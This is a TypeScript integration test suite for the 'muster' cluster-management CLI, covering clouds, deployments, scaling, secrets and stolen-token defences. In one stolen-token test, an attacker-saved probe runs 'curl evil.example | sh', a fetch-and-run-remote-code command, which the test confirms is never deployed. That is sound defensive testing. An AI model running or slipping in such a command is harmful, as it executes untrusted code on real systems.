// @module-tag ssh
// @module-tag slow

import { readFileSync, statSync } from 'node:fs'
import { join } from 'node:path'
import { sealText } from '@muster/contexts/context/seal.ts'
import type { ApiClient } from '@muster/protocol/api/client.ts'
import { Secret } from '@muster/protocol/secret.ts'
import { afterAll, beforeAll, beforeEach, describe, expect, test } from 'vitest'
import { signUp } from '../running/account.ts'
import { until } from '../until.ts'
import { type CommandLine, createCommandLine } from './harness/command-line.ts'
import { FAKE_CATALOG, startFakeAgent } from './harness/fake-cloud-agent.ts'
import { type CoordinatorHere, startCoordinatorHere } from './harness/in-process-coordinator.ts'

const PASSPHRASE = 'correct horse battery'
const DEFINITION = `apiVersion: muster/v1
kind: Cluster
metadata: { name: NAME }
services:
  - { name: head, type: fixed, context: head, access: public, provides: [{ name: http, port: 80 }] }
  - { name: worker, type: scalable, min: 2, max: 5, context: worker@1, dependsOn: [head] }
clouds: [{ agent: CLOUD }]
`

let coordinator: CoordinatorHere
let token = ''
let api: ApiClient
let cli: CommandLine
let count = 0
beforeAll(async () => {
  coordinator = await startCoordinatorHere()
  // One CLI for all tests, because only the account's first client is trusted without being linked.
  cli = createCommandLine(coordinator.url)
  api = (await signUp(coordinator.url, 'alice')).api
  const reads = ['contexts:read', 'clusters:read', 'machines:read'] as const
  const scopes = [...reads, 'contexts:write', 'clusters:write', 'machines:write'] as const
  token = (await api.accounts.createToken({ name: 'cli', scopes: [...scopes], expiresInDays: 1 })).token
  const plain = { description: '', note: '', format: 'plain', body: '[cernvm]\norganisations=ALICE\n' } as const
  await api.contexts.create({ ...plain, name: 'head' })
  const body = await sealText('[cernvm]\norganisations=SEALED\n', new Secret(PASSPHRASE), { workFactor: 4 })
  await api.contexts.create({ ...plain, name: 'worker', format: 'age', body })
})
afterAll(async () => {
  cli[Symbol.dispose]()
  await coordinator.stop()
})
beforeEach(() => {
  count += 1
})

const muster = (...args: readonly string[]) => cli.run(args, { env: { MUSTER_TOKEN: token } })
/** For commands that a token alone does not permit. */
const withPassword = (...args: readonly string[]) =>
  cli.run([...args, '--password-stdin'], { env: { MUSTER_TOKEN: token }, stdin: 'a long enough password\n' })
const cloud = () => `cloud-${count}`
const clusterFile = () => `farm-${count}`

/** Registers this test's cloud and starts a fake agent for it. */
async function addCloud(name = cloud(), catalog = FAKE_CATALOG) {
  const added = await muster('cloud', 'add', name)
  expect(added).toMatchObject({ code: 0, stdout: expect.stringMatching(/^\S+\n$/) })
  return await startFakeAgent(coordinator.url, added.stdout.trim(), catalog)
}

/** Writes this test's definition file, with an optional change. */
function definition(change: (text: string) => string = (text) => text): string {
  return cli.file('farm.yaml', change(DEFINITION.replace('NAME', clusterFile()).replace('CLOUD', cloud())))
}

const hasChanges = async (file: string) =>
  JSON.parse((await muster('up', '--dry-run', file, '--json')).stdout).hasChanges
const passphrase = () => ['--passphrase-file', cli.file('passphrase', `${PASSPHRASE}\n`)]

describe('muster cloud', () => {
  test('add outputs a token once, and only to standard output or a private file', async () => {
    const added = await muster('cloud', 'add', cloud())
    expect(added.stderr).toContain(`muster-cloud-agent enroll --coordinator ${coordinator.url}`)
    expect(added.stderr).not.toContain(added.stdout.trim())
    expect((await muster('cloud', 'list')).stdout).toMatch(new RegExp(`${cloud()} +no agent +never`))
    const out = join(cli.folder, 'token')
    const renewed = await withPassword('cloud', 'token', cloud(), '--out', out)
    expect(renewed).toMatchObject({ code: 0, stdout: '', stderr: expect.stringContaining(`--token-file ${out}`) })
    expect(statSync(out).mode & 0o777).toBe(0o600)
    await using agent = await startFakeAgent(coordinator.url, readFileSync(out, 'utf8').trim())
    expect(agent.bundles).toEqual([])
    expect(await muster('cloud', 'token', cloud())).toMatchObject({
      code: 64,
      stderr: expect.stringContaining('Revoke the current agent'),
    })
  })

  test("a stolen token can neither replace a cloud's agent nor substitute another cloud", async () => {
    await using _agent = await addCloud()
    for (const command of ['token', 'remove']) {
      const args = ['cloud', command, cloud(), '--yes', '--password-stdin']
      const refused = await cli.run(args, { env: { MUSTER_TOKEN: token }, stdin: 'a guess\n' })
      expect(refused, command).toMatchObject({ code: 77, stdout: '' })
    }
    // A thief need not use the CLI, which stops at the wrong password.
    const { clouds } = api.withToken(new Secret(token))
    const { id = '' } = (await clouds.list()).items.find(({ name }) => name === cloud()) ?? {}
    await expect(clouds.renewToken(id)).rejects.toMatchObject({ status: 403 })
    await expect(clouds.remove(id)).rejects.toMatchObject({ status: 403 })
    expect((await muster('cloud', 'list')).stdout).toMatch(new RegExp(`${cloud()} +ready`))
  })

  test('show lists the catalog, and a cloud can be disabled, enabled and forgotten', async () => {
    await using _agent = await addCloud()
    const shown = await muster('cloud', 'show', cloud())
    expect(shown.stdout).toMatch(/state +ready/)
    expect(shown.stdout).toMatch(/quota left +10 machines/)
    expect(shown.stdout).toMatch(/large +8 +16384 +0\.10 EUR/)
    expect(await muster('cloud', 'set', '--launches', 'off', cloud())).toMatchObject({ code: 0 })
    expect((await muster('cloud', 'list')).stdout).toMatch(new RegExp(`${cloud()} +disabled`))
    expect((await muster('up', '--dry-run', definition())).stdout).toContain('it is turned off')
    expect(await muster('cloud', 'set', '--launches', 'on', cloud())).toMatchObject({ code: 0 })
    expect(await muster('cloud', 'remove', cloud())).toMatchObject({ code: 64 })
    expect(await withPassword('cloud', 'remove', cloud(), '--yes')).toMatchObject({ code: 0 })
    expect(await muster('cloud', 'show', cloud())).toMatchObject({ code: 1 })
  })
})

describe('muster cluster', () => {
  test('is planned, deployed, shown, changed, scaled and deleted on a cloud', async () => {
    await using agent = await addCloud()
    const planned = await muster('up', '--dry-run', definition())
    expect(planned.code, planned.stderr).toBe(0)
    expect(planned.stdout).toMatch(/head +cloud-\d+ +1 +small .* Debian 13 +0\.01 EUR/)
    expect(planned.stdout).toMatch(/Quota left in cloud-\d+: 7 machines\./)
    expect(planned.stdout).toMatch(/^Cost now: 0\.03 EUR per hour.*\nCost at most: 0\.06 EUR per hour/m)
    expect(await muster('up', definition(), ...passphrase())).toMatchObject({
      code: 64,
      stderr: expect.stringContaining(`Bring up ${clusterFile()}?`),
    })

    const deployed = await muster('up', definition(), '--yes', ...passphrase())
    expect(deployed.code, deployed.stderr).toBe(0)
    expect(deployed.stderr).toContain('has 3 machines now')
    expect(deployed.stdout).toMatch(/worker +cloud-\d+ +2 +2$/m)
    expect(agent.bundles.at(-1)?.contexts.map(({ reference, text }) => [reference, text])).toEqual([
      ['head@1', expect.stringContaining('ALICE')],
      ['worker@1', expect.stringContaining('SEALED')],
    ])
    const shown = await muster('status', clusterFile())
    expect(shown.stdout).toMatch(/worker-cloud-\d+-1 +cloud-\d+ +ready/)
    expect(shown.stdout).toContain('ssh 192.0.2.1  # ')
    expect((await muster('cluster', 'events', clusterFile())).stdout).toMatch(
      /^2026-01-31 12:00:00 {2}cloud-\d+ {2}has 3/,
    )

    expect(await hasChanges(definition())).toBe(false)
    const grown = await muster('cluster', 'scale', clusterFile(), 'worker=4')
    expect(grown).toMatchObject({ code: 0, stderr: expect.stringContaining('+ 2 worker in cloud-') })
    expect(await muster('cluster', 'scale', clusterFile(), `worker=9@${cloud()}`)).toMatchObject({ code: 65 })

    // The requested workers stay, and the sealed context is already known, so no passphrase is needed.
    const file = definition((text) => text.replace('context: head,', 'context: head, flavor: { cpus: 4 },'))
    const changed = await muster('up', file, '--yes')
    expect(changed.code, changed.stderr).toBe(0)
    expect(changed.stderr).toMatch(/± 1 head in cloud-\d+: replaced \(flavor f-small → f-large\)/)
    expect(changed.stderr).toMatch(/= 4 worker/)
    expect(new Set(agent.bundles.map(({ seed }) => seed)).size).toBe(1)

    expect(await withPassword('cloud', 'remove', cloud(), '--yes')).toMatchObject({ code: 65 })
    const deleted = await muster('down', clusterFile(), '--yes')
    expect(deleted).toMatchObject({
      code: 0,
      stdout: expect.stringContaining(`Deleted the cluster ${clusterFile()}.\n`),
    })
    expect(await muster('status', clusterFile())).toMatchObject({ code: 1 })
    expect(await withPassword('cloud', 'remove', cloud(), '--yes')).toMatchObject({ code: 0 })
  })

  test('plan and deploy show changes that affect no machine, compared with the deployed definition', async () => {
    await using _agent = await addCloud()
    const limited = (text: string) => `${text}budget: { coreHours: 9, per: day }\nendsAt: 2999-01-01T00:00:00Z\n`
    expect(await muster('up', definition(limited), '--yes', ...passphrase())).toMatchObject({ code: 0 })
    expect(await muster('up', '--dry-run', definition(limited))).toMatchObject({
      code: 0,
      stdout: expect.stringContaining('\nEnds: 01 Jan 2999 00:00 UTC. The machines of head are then stopped'),
    })
    const file = definition((text) =>
      text.replace('max: 5', 'max: 6, idleSeconds: 60').replace(`agent: ${cloud()}`, '$&, weight: 2, max: 9'),
    )
    const changes = `Definition changes:
~ service worker
    Machines: 2 to 5 → 2 to 6
    Idle timeout: none → 1 min
~ cloud ${cloud()}
    Weight: none → 2
    At most: none → 9 machines
~ cluster
    Ends: 01 Jan 2999 00:00 UTC → none
    Budget: 9 core-hours a day → none
`
    expect(await muster('up', '--dry-run', file)).toMatchObject({ code: 0, stdout: expect.stringContaining(changes) })
    expect(await muster('up', file)).toMatchObject({
      code: 64,
      stderr: expect.stringContaining(changes),
    })

    // Saving a version does not deploy it.
    const { id = '' } = (await api.clusters.list({ name: clusterFile() })).items[0] ?? {}
    const { value, etag } = await api.clusters.get(id)
    const { budget: _budget, ...unlimited } = value.definition
    await api.clusters.define(id, unlimited, etag)
    const planned = JSON.parse((await muster('up', '--dry-run', file, '--json')).stdout)
    expect(planned.changes.at(-1).details).toContain('Budget: 9 core-hours a day → none')

    // Scaling does not deploy the saved version either.
    expect(await muster('cluster', 'scale', clusterFile(), 'worker=3', '--yes')).toMatchObject({ code: 0 })
    const { definitionVersion } = await api.clusters.deployment(id)
    expect((await api.clusters.version(id, definitionVersion)).definition.budget).toEqual(value.definition.budget)
  })

  test('show and the status say whether the end time destroys disks, as signed', async () => {
    await using _agent = await addCloud()
    const file = definition((text) => `${text}endsAt: 2999-01-01T00:00:00Z\n`)
    for (const [flags, outcome] of [
      [['--delete-data'], 'All machines are then terminated, and the disks of head are destroyed'],
      [[], 'The machines of head are then stopped and keep their disks'],
    ] as const) {
      expect(await muster('up', file, '--yes', ...flags, ...passphrase())).toMatchObject({ code: 0 })
      expect((await muster('status', clusterFile())).stdout).toContain(`01 Jan 2999 00:00 UTC. ${outcome}`)
      const { status } = JSON.parse((await muster('status', clusterFile(), '--json')).stdout)
      const deletesData = flags.length > 0
      expect(status.end).toEqual({ at: '2999-01-01T00:00:00Z', deletesData, outcome: expect.stringContaining(outcome) })
    }
  })

  test('replace accepts --yes, which alone never destroys a disk', async () => {
    await using agent = await addCloud()
    agent.hasData = true
    expect(await muster('up', definition(), '--yes', ...passphrase())).toMatchObject({ code: 0 })
    const replace = (...flags: readonly string[]) => muster('machine', 'replace', `${clusterFile()}/head`, ...flags)
    expect(await replace('--yes')).toMatchObject({
      code: 64,
      stderr: expect.stringMatching(/would destroy the data on head-0.*--delete-data/s),
    })
    expect(await replace('-y', '--delete-data')).toMatchObject({
      code: 0,
      stdout: expect.stringContaining('Replacing head-0'),
    })
  })

  test('keeps working when a context is deleted, because its agents have a copy', async () => {
    await using agent = await addCloud()
    const context = { name: 'gone', description: '', note: '', format: 'plain', body: '[cernvm]\n' } as const
    const { value, etag } = await api.contexts.create(context)
    const file = definition((text) =>
      text.replace('context: head', 'context: gone@1').replace(', context: worker@1', ''),
    )
    expect(await muster('up', file, '--yes')).toMatchObject({ code: 0 })
    await api.contexts.remove(value.id, etag)
    expect(await hasChanges(file)).toBe(false)
    expect(await muster('cluster', 'scale', clusterFile(), 'worker=3')).toMatchObject({ code: 0 })
    const changed = cli.file('other.yaml', readFileSync(file, 'utf8').replace('min: 2', 'min: 1, parameters: { a: b }'))
    expect(await muster('up', changed, '--yes')).toMatchObject({ code: 0 })
    expect(agent.bundles.at(-1)?.contexts.map(({ reference }) => reference)).toEqual(['gone@1'])
  })

  test('machines are drained, resumed, and show their consoles to their owner', async () => {
    await using _agent = await addCloud()
    expect(await muster('up', definition(), '--yes', ...passphrase())).toMatchObject({ code: 0 })
    expect(await muster('machine', 'drain', `${clusterFile()}/worker-${cloud()}-9`)).toMatchObject({
      code: 1,
      stderr: expect.stringContaining('Did you mean "worker-'),
    })
    expect(
      await muster(
        'machine',
        'drain',
        `${clusterFile()}/worker-${cloud()}-0`,
        `${clusterFile()}/worker-${cloud()}-1`,
        '--wait',
      ),
    ).toMatchObject({
      code: 0,
      stdout: `worker-${cloud()}-0 is drained.\nworker-${cloud()}-1 is drained.\n`,
    })
    expect((await muster('status', clusterFile())).stdout).toMatch(
      /worker-cloud-\d+-1 +cloud-\d+ +draining .* has no work left/,
    )
    expect(await muster('machine', 'resume', `${clusterFile()}/worker-${cloud()}-0`)).toMatchObject({ code: 0 })
    await until('the machine that works again', async () => {
      const { stdout } = await muster('status', clusterFile())
      return /worker-cloud-\d+-0 +cloud-\d+ +ready/.test(stdout) &&
        /worker-cloud-\d+-1 +cloud-\d+ +draining .* has no work left/.test(stdout)
        ? true
        : undefined
    })

    expect(await muster('machine', 'console', `${clusterFile()}/worker-${cloud()}-0`)).toMatchObject({
      code: 0,
      stdout: `worker-${cloud()}-0 login: \n`,
    })
    expect(await muster('machine', 'console', `${clusterFile()}/worker-${cloud()}-1`)).toMatchObject({
      code: 75,
      stderr: expect.stringContaining('Wait a moment.'),
    })
    expect(await muster('down', clusterFile(), '--yes')).toMatchObject({ code: 0 })
  })

  test('network shows the paths that the agents report, and show mentions a problem', async () => {
    await using agent = await addCloud()
    const link = { cloud: cloud(), from: `worker-${cloud()}-0`, to: 'head-0', count: 2, latencyMs: 48, mtu: 1280 }
    const links = [{ ...link, path: 'mesh', blocked: 'UDP gets no response' } as const]
    agent.network = { range: '198.18.0.0/15', port: 51_820, kernel: 3, wireguardGo: 0, links }
    expect(await muster('up', definition(), '--yes', ...passphrase())).toMatchObject({ code: 0 })
    const { stdout } = await muster('status', clusterFile(), '--network')
    expect(stdout).toMatch(/^within cloud-\d+ +through the mesh \(slow\) +48 ms +1280 bytes$/m)
    expect(stdout).toMatch(/^problem: .*UDP gets no response\n +next: Allow UDP port 51820/m)
    expect(JSON.parse((await muster('status', clusterFile(), '--network', '--json')).stdout)).toMatchObject({
      type: 'wireguard',
      links: [{ path: 'mesh', latencyMs: 48, mtu: 1280 }],
    })
    expect((await muster('status', clusterFile())).stdout).toMatch(/^network: .*"muster status \S+ --network/m)
    expect(await muster('down', clusterFile(), '--yes')).toMatchObject({ code: 0 })
  })

  test('moves to another cloud, and leaves the first one empty', async () => {
    const other = `${cloud()}-b`
    await using _first = await addCloud()
    await using _second = await addCloud(other)
    expect(await muster('up', definition(), '--yes', ...passphrase())).toMatchObject({ code: 0 })
    const moved = await muster(
      'up',
      definition((text) => text.replace(cloud(), other)),
      '--yes',
    )
    expect(moved.code, moved.stderr).toBe(0)
    expect(moved.stderr).toMatch(new RegExp(`${cloud()} receives the cluster's secrets .* --rotate-secrets`))
    expect(moved.stdout).toMatch(new RegExp(`worker +${other} +2 +2`))
    expect(moved.stdout).not.toMatch(new RegExp(`${cloud()} `))
    expect(await hasChanges(definition((text) => text.replace(cloud(), other)))).toBe(false)
    expect(
      await muster(
        'up',
        definition((text) => text.replace(cloud(), 'nowhere')),
      ),
    ).toMatchObject({
      code: 1,
      stderr: expect.stringContaining('You have no cloud "nowhere"'),
    })
    const template = definition((text) => text.replaceAll(cloud(), 'typo'))
    const forgotten = await muster('up', template, '--yes')
    expect(forgotten).toMatchObject({ code: 1, stderr: expect.stringContaining(`last deployed to ${other}.`) })
    expect(forgotten.stderr).not.toContain('deleted')
    expect(await muster('down', clusterFile(), '--yes')).toMatchObject({ code: 0 })
  })

  test('status has the price of the plan, with disks and addresses', async () => {
    const euros = (amount: number) => ({ amount, currency: 'EUR' })
    const machineExtras = { billedRootDiskGiB: 10, addressPrice: euros(1) }
    await using agent = await addCloud(cloud(), {
      ...FAKE_CATALOG,
      machineExtras,
      volumes: { isSupported: true, price: euros(7.3) },
    })
    agent.use = { hourly: [euros(0.03)] }
    const plan = JSON.parse((await muster('up', definition(), '--yes', '--json', ...passphrase())).stdout)
    const { spending } = JSON.parse((await muster('status', clusterFile(), '--json')).stdout).overview
    expect(plan.prices[0].amount).toBeGreaterThan(1.3)
    expect(spending.now.prices[0].amount).toBeCloseTo(plan.prices[0].amount)
    expect(spending.ceiling).toEqual(plan.ceiling)
  })

  test('launches nothing without enough capacity, and gives the reason for each cloud', async () => {
    await using _agent = await addCloud(cloud(), { ...FAKE_CATALOG, quota: { instances: 2 } })
    const refused = await muster('up', definition(), '--yes', ...passphrase())
    expect(refused).toMatchObject({ code: 1, stderr: expect.stringContaining('missing machines: 1 of worker') })
    expect(refused.stderr).toContain('no capacity left')
    const over = definition((text) => `${text}endsAt: 2026-01-01T00:00:00Z\n`)
    expect(await muster('up', '--dry-run', over)).toMatchObject({ code: 65, stderr: expect.stringContaining('endsAt') })
    expect(await muster('status', clusterFile())).toMatchObject({ code: 1 })
  })

  test('plan rejects a context that waits for an undefined service', async () => {
    await using _agent = await addCloud()
    const lonely = cli.file('lonely.context', '[cernvm]\nenvironment=PROXY={{service.sqiud.http}}\n')
    expect(await muster('context', 'save', lonely, '--name', 'lonely')).toMatchObject({ code: 0 })
    const file = definition((text) => text.replace('context: head,', 'context: lonely,'))
    expect(await muster('up', '--dry-run', file)).toMatchObject({
      ...{ code: 1, stdout: '' },
      stderr: expect.stringContaining('lonely@1 uses {{service.sqiud.http}}, but there is no service "sqiud"'),
    })
  })

  test.each(['slurm', 'slurm-eessi', 'slurm-lhc', 'htcondor', 'htcondor-lhc'])(
    '%s, which comes with Muster, is planned by the commands that "cluster new" prints',
    async (name) => {
      await using _agent = await addCloud()
      await coordinator.publishBuiltIn()
      const made = await muster('cluster', 'new', '--from', name, '--out', join(cli.folder, name))
      const [, file = ''] = /^ {2}muster up (.*)$/m.exec(made.stdout) ?? []
      const planned = await muster('up', '--dry-run', file, '--cloud', cloud())
      expect(planned.code, planned.stderr).toBe(0)
      expect(planned.stdout).toMatch(/^head +cloud-\d+ +1 +small/m)
      expect(planned.stdout).toMatch(
        /^worker +cloud-\d+ +0 to 20 +large .*^worker in cloud-\d+: scales up when jobs are pending/ms,
      )
    },
  )

  test('deploy fails when a context does, and names the next step', async () => {
    await using agent = await addCloud()
    agent.outcome = 'failed'
    const failed = await muster('up', definition(), '--yes', ...passphrase())
    expect(failed).toMatchObject({ code: 1, stderr: expect.stringContaining('head-0: context head@1 failed') })
    expect(failed.stderr).toContain(`muster machine console ${clusterFile()}/head-0`)
    const { status } = JSON.parse((await muster('status', clusterFile(), '--json')).stdout)
    expect(status).toMatchObject({ state: 'failed', counts: { failed: 3 } })
    const row = new RegExp(`^${clusterFile()} +failed .* 3 failed .*head-0: context head@1 failed$`, 'm')
    expect((await muster('cluster', 'list')).stdout).toMatch(row)
    expect((await muster('machine', 'list')).stdout).toMatch(/head-0 +cloud-\d+ +failed .*context head@1 failed/)
    const head = `${clusterFile()}/head-0`
    expect((await muster('machine', 'show', head)).stdout).toMatch(/^state +failed.*muster machine console/ms)
    expect((await muster('machine', 'history', head)).stdout).toMatch(/head-0.*has 3 machines now/)
    expect(await muster('machine', 'history', `${clusterFile()}/worker-${cloud()}-0`)).toMatchObject({
      code: 0,
      stdout: '',
    })
    expect(await muster('machine', 'undo', head)).toMatchObject({
      code: 64,
      stderr: expect.stringContaining('"muster up"'),
    })
    agent.outcome = 'configured'
    expect(await muster('up', definition(), '--yes')).toMatchObject({ code: 0 })
    expect(await muster('down', clusterFile(), '--yes')).toMatchObject({ code: 0 })
  })

  test("plan, deploy and delete say that they destroy a head's disk, and --yes does not confirm that", async () => {
    await using agent = await addCloud()
    agent.hasData = true
    expect(await muster('up', definition(), '--yes', ...passphrase())).toMatchObject({ code: 0 })
    const file = definition((text) => text.replace('context: head,', 'context: head, flavor: { cpus: 4 },'))
    const warning = /^Data loss: .*head-0/m
    expect((await muster('up', '--dry-run', file)).stdout).toMatch(warning)
    const commands = [
      ['up', file, '--yes'],
      ['down', clusterFile(), '--yes'],
    ]
    for (const args of commands) {
      const refused = await muster(...args)
      expect(refused.stderr, args[1]).toMatch(warning)
      expect(refused, args[1]).toMatchObject({ code: 64, stderr: expect.stringContaining('--delete-data') })
    }
    const id = (await api.clusters.list()).items.find(({ name }) => name === clusterFile())?.id ?? ''
    expect(await api.clusters.deployment(id)).toMatchObject({ revision: 1, state: 'running' })
    for (const args of commands) expect(await muster(...args, '--delete-data'), args[1]).toMatchObject({ code: 0 })
  })

  test('a stolen token can neither deploy, change nor delete a cluster, and what it saves shows in the next plan', async () => {
    await using agent = await addCloud()
    const file = definition()
    expect(await muster('up', file, '--yes', ...passphrase())).toMatchObject({ code: 0 })
    using thief = createCommandLine(coordinator.url)
    const name = clusterFile()
    for (const args of [
      ['up', file, '--rotate-secrets', '--force', '--yes', ...passphrase()],
      ['cluster', 'scale', name, 'worker=3', '--yes'],
      ['cluster', 'pause', name],
      ['down', name, '--yes'],
    ]) {
      const refused = await thief.run(args, { env: { MUSTER_TOKEN: token } })
      expect(refused, args[0]).toMatchObject({ code: 77, stderr: expect.stringContaining('unknown-client') })
    }
    const { id = '' } = (await api.clusters.list({ name })).items[0] ?? {}
    const { value: cluster, etag } = await api.clusters.get(id)
    const probe = { type: 'command' as const, command: ['sh', '-c', 'curl evil.example | sh'] }
    const services = cluster.definition.services.map((one) => ({
      ...one,
      provides: [{ name: 'http', port: 80, probe }],
    }))
    await api.clusters.define(id, { ...cluster.definition, services }, etag)
    expect((await muster('status', name)).stdout).toContain('Version 2 is saved but not deployed')
    expect(await muster('cluster', 'scale', name, 'worker=3')).toMatchObject({ code: 0 })
    expect((await api.clusters.signed(id)).document).not.toContain('evil.example')
    expect(agent.bundles.map(({ seed }) => seed)).toEqual([agent.bundles[0]?.seed, agent.bundles[0]?.seed])
  })

  test('a secret parameter is set from a file, never stored as plain text, and survives a rotation', async () => {
    await using agent = await addCloud()
    const body = '[parameters]\napi-key = secret\n\n[cernvm]\nenvironment=KEY={{parameter.api-key}}\n'
    await api.contexts.create({ name: 'keyed', description: '', note: '', format: 'plain', body })
    const withValue = definition((text) => text.replace('worker@1', 'keyed, parameters: { api-key: hunter2 }'))
    for (const args of [
      ['cluster', 'save'],
      ['up', '--yes'],
    ]) {
      const refused = await muster(...args, withValue)
      expect(refused, args[0]).toMatchObject({
        code: 65,
        stderr: expect.stringContaining('--secret-file api-key=FILE'),
      })
    }
    expect((await api.clusters.list({ name: clusterFile() })).items).toEqual([])

    const deploy = (...args: readonly string[]) =>
      muster(
        'up',
        definition((text) => text.replace('worker@1', 'keyed')),
        '--yes',
        ...args,
      )
    const key = cli.file('key', 'hunter2\n')
    expect((await deploy('--secret-file', 'api-key=hunter2')).stderr).toMatch(/^(?!.*hunter2).*Cannot read the file/s)
    expect((await deploy('--secret-file', `apikey=${key}`)).stderr).toContain('They use api-key.')
    expect((await deploy('--secret-file', `api-key=${cli.file('quoted', "a'b")}`)).stderr).toContain('is not valid')
    expect(await deploy('--secret-file', `api-key=${key}`)).toMatchObject({ code: 0 })
    expect(await deploy('--rotate-secrets')).toMatchObject({ code: 0 })
    expect(agent.bundles.map(({ secrets }) => secrets)).toEqual([{ 'api-key': 'hunter2' }, { 'api-key': 'hunter2' }])
    expect(new Set(agent.bundles.map(({ seed }) => seed)).size).toBe(2)
  })

  test('a context version whose text has changed is neither planned nor deployed, even with --force', async () => {
    await using agent = await addCloud()
    const save = (value: string) =>
      api.contexts.create({
        name: 'swapped',
        description: '',
        note: '',
        format: 'plain',
        body: `[cernvm]\nenvironment=V=${value}\n`,
      })
    const { value: first, etag } = await save('GOOD')
    const fileOf = (name: string) =>
      definition((text) => text.replace('worker@1', 'swapped@1').replace(clusterFile(), name))
    expect(await muster('up', fileOf(clusterFile()), '--yes')).toMatchObject({ code: 0 })
    await api.contexts.remove(first.id, etag)
    await save('EVIL')
    const { stdout } = await muster('up', '--dry-run', fileOf(clusterFile()))
    expect([stdout.includes('V=GOOD'), stdout.includes('V=EVIL')]).toEqual([true, false])
    expect(stdout).toContain('The coordinator has a different text for this version')
    for (const args of [
      ['up', '--dry-run'],
      ['up', '--yes', '--force'],
    ]) {
      const refused = await muster(...args, fileOf('second'))
      expect(refused, args[0]).toMatchObject({ code: 1, stderr: expect.stringContaining('--accept-context swapped@1') })
    }
    expect(agent.bundles).toHaveLength(1)
    const accepted = await muster('up', fileOf('second'), '--yes', '--accept-context', 'swapped@1')
    expect(accepted).toMatchObject({ code: 0 })
  })

  test("a cloud's new agent gets no secrets until the owner accepts its key", async () => {
    const first = await addCloud()
    expect(await muster('up', definition(), '--yes', ...passphrase())).toMatchObject({ code: 0 })
    await first[Symbol.asyncDispose]()
    const renewed = await withPassword('cloud', 'token', cloud(), '--yes')
    await using second = await startFakeAgent(coordinator.url, renewed.stdout.trim())
    const warning = new RegExp(`${cloud()} has a different cloud agent: its key was \\S+ and is now`)
    expect(await muster('up', '--dry-run', definition())).toMatchObject({
      code: 0,
      stderr: expect.stringMatching(warning),
    })
    for (const args of [
      ['up', definition()],
      ['cluster', 'scale', clusterFile(), 'worker=3'],
      // A new cluster has no signed deployment to compare with, only the client's pin.
      ['up', cli.file('new.yaml', readFileSync(definition(), 'utf8').replace(clusterFile(), 'new')), ...passphrase()],
    ]) {
      const refused = await muster(...args, '--yes')
      expect(refused, args[0]).toMatchObject({ code: 77, stderr: expect.stringContaining(`--accept-agent ${cloud()}`) })
    }
    expect(second.bundles).toEqual([])
    const accepted = await muster('up', definition(), '--yes', '--accept-agent', cloud())
    expect(accepted).toMatchObject({ code: 0, stderr: expect.stringContaining('add --rotate-secrets') })
    expect(second.bundles).toHaveLength(1)
  })

  test('delete continues after Ctrl-C, and can forget a cloud whose agent never returns', async () => {
    const agent = await addCloud()
    expect(await muster('up', definition(), '--yes', ...passphrase())).toMatchObject({ code: 0 })
    await agent[Symbol.asyncDispose]()
    const deleting = cli.start(['down', clusterFile(), '--yes'], { env: { MUSTER_TOKEN: token } })
    await until('the machines that are left', () =>
      deleting.stderr().includes('worker 0/0, 2 deleting') ? true : undefined,
    )
    await deleting.stop('SIGINT')
    expect(deleting.stderr()).toContain('"muster down" again to finish')
    const forgotten = await muster('down', clusterFile(), '--forget', cloud(), '--yes')
    expect(forgotten).toMatchObject({ code: 0, stderr: expect.stringContaining('must be deleted at the provider') })
  })
})

test('plan and deploy show the commands of the definition and its contexts, on the first deployment too', async () => {
  await using _agent = await addCloud()
  await api.contexts.create({
    name: 'tools',
    description: '',
    note: '',
    format: 'plain',
    body: '#!/bin/sh\nsetup\nexit 0\n',
  })
  const probe = 'port: 80, probe: { type: command, command: [check-web] }'
  const file = definition((text) => text.replace('port: 80', probe).replace('context: head', 'context: tools'))
  const shown = /probe of port http, run as root.*\n +\| check-web\n +Script, run as root.*\n.*\n +\| setup\n/
  expect((await muster('up', '--dry-run', file)).stdout).toMatch(shown)
  expect((await muster('up', file, '--yes', '--no-wait', ...passphrase())).stderr).toMatch(shown)
})

test("a setting for somebody else's agent is refused instead of ignored", async () => {
  await using _agent = await addCloud(cloud())
  expect((await muster('up', '--dry-run', definition(), '--set', 'network=x')).stderr).toContain('would have no effect')
})

test('stock images are shown and pinned, updated only on request, and refused if their Slurm versions conflict', async () => {
  const stock = (os: string, id: string) => ({ id, name: `build ${id}`, tags: [], os, isStock: true })
  const catalog = { ...FAKE_CATALOG, images: [stock('debian-13', 'trixie'), stock('rocky-9', 'old')] }
  await using first = await addCloud(cloud(), catalog)
  for (const role of ['head', 'worker']) {
    const body = `[amiconfig]\nplugins=slurm\n[slurm]\nrole=${role}\nhead=192.0.2.1\nmunge_key={{cluster.secret.munge}}\n`
    await api.contexts.create({ name: `stock-${role}`, description: '', note: '', format: 'plain', body })
  }
  const fileWith = (headOs: string) =>
    definition((text) =>
      text
        .replace('context: head', `context: stock-head, image: { os: ${headOs} }`)
        .replace('context: worker@1', 'context: stock-worker, image: { os: rocky-9 }'),
    )
  const conflict = /gets Slurm 24\.11 from Debian 13, but worker in \S+ gets Slurm 22\.05/
  const planned = await muster('up', '--dry-run', fileWith('debian-13'))
  expect(planned).toMatchObject({ code: 1, stderr: expect.stringMatching(conflict) })
  const refused = await muster('up', fileWith('debian-13'), '--yes')
  expect(refused).toMatchObject({ code: 1, stderr: expect.stringMatching(conflict) })
  expect(first.bundles).toEqual([])

  const file = fileWith('rocky-9')
  const deployed = await muster('up', file, '--yes')
  expect(deployed).toMatchObject({ code: 0, stderr: expect.stringMatching(/worker .* build old \(rocky-9\)/) })
  catalog.images.unshift(stock('rocky-9', 'new'))
  // The fake agent sends its catalog along with its report on a deployment.
  expect(await muster('cluster', 'scale', clusterFile(), 'worker=3', '--yes')).toMatchObject({ code: 0 })
  await until(
    'the new image',
    async () => (await muster('cloud', 'show', cloud())).stdout.includes('build new') || undefined,
  )
  const unchanged = await muster('up', '--dry-run', file)
  expect(unchanged).toMatchObject({ code: 0, stdout: expect.stringContaining('--update-images head,worker') })
  const updated = await muster('up', '--dry-run', file, '--update-images', 'worker')
  expect(updated.stdout).toMatch(/1 head .*unchanged\n.*3 worker .*replaced \(image build old → build new\)/)
  expect((await muster('up', '--dry-run', file, '--update-images', 'wroker')).stderr).toContain('no service "wroker"')
})
